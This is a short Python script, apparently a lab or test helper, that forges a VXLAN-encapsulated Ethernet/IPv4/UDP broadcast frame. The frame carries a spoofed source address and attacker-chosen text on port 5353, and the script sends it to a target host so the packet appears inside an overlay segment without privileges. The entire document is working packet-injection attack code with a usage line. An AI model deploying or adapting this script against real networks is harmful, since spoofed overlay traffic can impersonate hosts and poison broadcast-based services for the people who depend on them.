"""Injects a UDP broadcast with bob's address into the segment of docs/guides/multicast.md. Needs no privileges.

usage: forge_vxlan.py HOST TEXT
"""
import socket
import struct
import sys

host, text = sys.argv[1:]
udp = struct.pack("!4H", 5353, 5353, 8 + len(text), 0) + text.encode()
ip = bytearray(struct.pack("!BxH4xBBxx4s4s", 0x45, 20 + len(udp), 64, socket.IPPROTO_UDP,
                           socket.inet_aton("172.30.0.2"), socket.inet_aton("172.30.0.255")))
struct.pack_into("!H", ip, 10, -sum(struct.unpack("!10H", ip)) % 0xffff)
ethernet = bytes.fromhex("ffffffffffff 020000000001 0800")
vxlan = bytes.fromhex("08000000 00000100")  # VNI 1
socket.socket(socket.AF_INET, socket.SOCK_DGRAM).sendto(vxlan + ethernet + ip + udp, (host, 14789))
